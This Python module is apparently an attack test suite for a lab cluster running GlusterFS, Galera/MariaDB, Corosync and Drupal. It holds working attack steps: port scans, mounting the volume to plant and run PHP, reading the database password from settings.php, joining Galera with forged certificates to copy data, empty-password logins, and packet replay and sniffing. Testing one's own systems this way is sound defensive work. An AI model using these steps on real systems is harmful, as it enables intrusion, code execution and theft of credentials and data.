"""Attacks on the lab's daemons. Each returns what it gained, or "" if it was refused."""

import threading
import time

from tests.attack.stranger import (
    ADDRESS,
    NODE,
    VICTIM,
    build_forged_certificate_script,
    run_as_intruder,
    run_with_node_programs,
    scan_ports,
)
from tests.attack.wire import count_arrivals, record_frames, replay_frames, search_traffic
from tests.lab.nodes import ADDRESSES, DOCROOT, VIP, on

VOLUME = "fs_ha"
CLUSTER_PORT = 5405
_DATAGRAMS = """
import socket, sys
taken = []
for port in sys.argv[2:]:
    one = socket.socket(socket.AF_INET, socket.SOCK_DGRAM); one.settimeout(2); one.connect((sys.argv[1], int(port)))
    try:
        one.send(b"x" * 64); one.recv(1); taken.append(port)
    except TimeoutError:
        taken.append(port)
    except ConnectionRefusedError:
        pass
print(*taken)
"""


def scan_tcp_ports() -> str:
    """Connect to every TCP port of a node and of the virtual IP. SSH and the site at the virtual IP do not count."""
    node, vip = scan_ports(NODE, VIP, last=65535).values()
    return " ".join(map(str, sorted((node | vip) - ({22, 80, 443} if not node - {22} else {22}))))


def scan_udp_ports() -> str:
    """Send a datagram to every UDP port on which a node listens."""
    listening_at = on(VICTIM, "ss -Hlun | awk '{print $4}' | grep -v '^127\\|^\\[' | sed 's/.*://' | sort -un").split()
    return run_as_intruder("python3", "-c", _DATAGRAMS, NODE, *listening_at).strip()


def _mount_and_run_php(before: str) -> str:
    name = f"stranger{time.time_ns()}.php"
    script = (
        f"mkdir -p /mnt; timeout 30 mount -t glusterfs {NODE}:/{VOLUME} /mnt && "
        f"echo '<?php echo 6*7;' > /mnt/{name} && ls /mnt && umount -l /mnt"
    )
    run_with_node_programs(before + script)
    try:
        ran = on("nodoha", f"curl -sk -m 10 http://{VIP}/{name}", check=False)
        listing = on("nodoha", f"ls {DOCROOT}/{name}", check=False)
        return f"written{', and run' * (ran == '42')}" if listing else ""
    finally:
        on("nodoha", f"rm -f {DOCROOT}/{name}")


def mount_volume() -> str:
    """Mount the volume, write a PHP file into it, and have the virtual IP run it."""
    return _mount_and_run_php("")


def mount_volume_with_forged_certificate() -> str:
    """Mount the volume with a forged certificate for a node's name, and run a PHP file."""
    return _mount_and_run_php(build_forged_certificate_script())


def read_secrets() -> str:
    """Read the database's password out of settings.php on the volume."""
    script = (
        f"mkdir -p /mnt; timeout 30 mount -t glusterfs {NODE}:/{VOLUME} /mnt && cat /mnt/sites/default/settings*.php; "
        "umount -l /mnt"
    )
    return "settings.php" if "database" in run_with_node_programs(script) else ""


def list_volume() -> str:
    """List the volume through a remote glusterd."""
    output = run_with_node_programs(f"timeout 30 gluster --mode=script --remote-host={NODE} volume info")
    return "the volume's description" if "Volume Name" in output else ""


def change_volume() -> str:
    """Change a volume option through a remote glusterd."""
    run_with_node_programs(f"timeout 30 gluster --mode=script --remote-host={NODE} volume set {VOLUME} user.stranger 1")
    try:
        return "an option set" if "user.stranger" in on("nodoha", f"gluster volume info {VOLUME}") else ""
    finally:
        on("nodoha", f"gluster --mode=script volume reset {VOLUME} user.stranger", check=False)


# Starts an empty Galera member, which requests a full state transfer, and prints COPIED if the data arrives.
_MEMBER = """
mkdir -p /var/lib/mysql/own /etc/mysql && cd /var/lib/mysql/own && chown -R mysql: /var/lib/mysql
printf '[mysqld]\\nsocket=/var/lib/mysql/socket\\nwsrep_sst_auth=mysql:\\n' > /etc/mysql/my.cnf
timeout 25 mariadbd --defaults-file=/etc/mysql/my.cnf --user=mysql --datadir=/var/lib/mysql/own --pid-file=/var/lib/mysql/pid --skip-networking \\
  --wsrep-on=ON --wsrep-provider=/usr/lib/galera/libgalera_smm.so --wsrep-cluster-name={name} --wsrep-cluster-address=gcomm://{node}:4567 \\
  --wsrep-node-address={address} --wsrep-sst-method={method} --binlog-format=ROW --innodb-autoinc-lock-mode=2 {more} > /var/lib/mysql/said 2>&1 &
for i in $(seq 24); do sleep 1; [ ! -d drupal ] || {{ echo COPIED; break; }}; done; pkill -KILL -f '^mariadbd .*/var/lib/mysql/own' || :; tail -n 3 /var/lib/mysql/said
"""  # noqa: E501


def _join_galera(name: str, before: str = "", more: str = "") -> str:
    """Join the Galera cluster briefly. Return whether the intruder became a member and whether it got the data."""
    query = "SHOW STATUS LIKE 'wsrep_cluster_size'"
    size = int(on(VICTIM, f'mariadb -NBe "{query}" | cut -f2'))
    poll_command = f'for i in $(seq 20); do mariadb -NBe "{query}" | cut -f2; sleep 1; done'
    watched: list[str] = []
    watcher = threading.Thread(target=lambda: watched.append(on(VICTIM, poll_command)))
    watcher.start()
    output = run_with_node_programs(
        before + _MEMBER.format(name=name, node=NODE, address=ADDRESS, method="mariabackup", more=more), seconds=40
    )
    watcher.join()
    gains = ["counted as a member"] if max(map(int, watched[0].split())) > size else []
    return ", ".join([*gains, *(["given a full copy"] if "COPIED" in output.split() else [])])


def join_galera() -> str:
    """Join the database's cluster by its name."""
    return _join_galera("warner")


def join_galera_with_forged_certificate() -> str:
    """Join the Galera cluster with a forged certificate for a node's name."""
    names = {"key": "key", "cert": "pem", "ca": "ca"}
    keys = ";".join(f"socket.ssl_{option}=/etc/mysql/own.{end}" for option, end in names.items())
    return _join_galera(
        "warner", build_forged_certificate_script(), f"--wsrep-provider-options='socket.ssl=yes;{keys}'"
    )


def join_galera_with_other_name() -> str:
    """Join the database's cluster under another name."""
    return _join_galera("stranger")


def log_in_to_mariadb() -> str:
    """Log in to MariaDB as root without a password, anonymously, and as the site with its own password."""
    password = on(
        "nodoha",
        "sed -n \"s/.*'password' => '\\(.*\\)',/\\1/p\" /var/www/html/drupal/sites/default/settings*.php | head -n 1",
    )
    gains = []
    for user, secret in (("root", ""), ("", ""), ("mysql", ""), ("drupal", password)):
        password_option = f"-p'{secret}'" if secret else ""
        output = run_with_node_programs(
            f"timeout 15 mariadb --skip-ssl-verify-server-cert --connect-timeout=5 -h {NODE} -u '{user}' "
            f"{password_option} -e 'SELECT 6*7' 2>&1"
        )
        gains += [f"{user or 'nobody'} let in"] if "42" in output.split() else []
    return ", ".join(gains)


def read_mariadb_greeting() -> str:
    """Read MariaDB's greeting, which shows its version before any login."""
    output = run_as_intruder(
        "python3", "-c", f"import socket; one = socket.create_connection(('{NODE}', 3306), 5); print(one.recv(200))"
    )
    return "greeted" if "MariaDB" in output or "not allowed" in output else ""


_CLUSTER = (
    "corosync-quorumtool -s | grep 'Ring ID'; crm_node -p; crm_mon -1 -r --output-as=xml | grep -c 'online=\"true\"'"
)


def replay_corosync_packets() -> str:
    """Replay captured Corosync packets, intact and with one bit flipped, from a node's address and another."""
    packets = record_frames(ADDRESSES["nodoha"], NODE, CLUSTER_PORT)
    assert packets, "the nodes say nothing to each other"
    before = on("nodoha", _CLUSTER)
    with count_arrivals(VICTIM, CLUSTER_PORT) as arrived:
        sent = replay_frames(packets, NODE, CLUSTER_PORT)
        time.sleep(3)
    assert arrived.packets > sent / 2, f"of {sent} packets {arrived.packets} arrived"
    after = on("nodoha", _CLUSTER)
    return "" if before == after else f"{before} became {after}"


def read_on_the_wire() -> str:
    """Read what passes between the nodes: a row, a file, an attribute of the cluster, the site's log-in over https."""
    mark = str(time.time_ns())
    row, file, attribute, password = (f"{kind}-{mark}" for kind in ("row", "file", "attribute", "password"))
    with search_traffic(row, file, attribute, password) as capture:
        on(
            "nodoha",
            "mariadb -e 'CREATE TABLE IF NOT EXISTS drupal.webha_wire (t TEXT, k INT PRIMARY KEY AUTO_INCREMENT)'",
        )
        on(
            "nodoha",
            (
                f"mariadb -e \"INSERT INTO drupal.webha_wire (t) VALUES ('{row}')\"; "
                f"echo '{file}' > {DOCROOT}/sites/default/files/wire.txt"
            ),
        )
        on("nodoha3", f"cat {DOCROOT}/sites/default/files/wire.txt; attrd_updater -n webha-wire -U {attribute}")
        run_as_intruder(
            "curl",
            "-sk",
            "-m",
            "10",
            "-d",
            f"name=admin&pass={password}&form_id=user_login_form",
            f"https://{VIP}/user/login",
        )
    on("nodoha", f"mariadb -e 'DROP TABLE drupal.webha_wire'; rm -f {DOCROOT}/sites/default/files/wire.txt")
    on("nodoha3", "attrd_updater -n webha-wire -D")
    assert capture.packets > 0, "the listener saw nothing at all"
    return ", ".join(sorted(word.partition("-")[0] for word in capture.words))


def connect_to_transfer_port() -> str:
    """Connect to the state transfer port. A test listener stands in for a joiner that waits for its donor."""
    wait = "import socket, time; one = socket.create_server(('', 4444)); time.sleep(15)"
    on(VICTIM, f'systemd-run -q --collect --unit=webha-lab-transfer python3 -c "{wait}"; sleep 1')
    try:
        script = f"import socket; socket.create_connection(('{NODE}', 4444), 3); print('open')"
        return "4444 open" if run_as_intruder("python3", "-c", script).strip() == "open" else ""
    finally:
        on(VICTIM, "systemctl stop webha-lab-transfer", check=False)
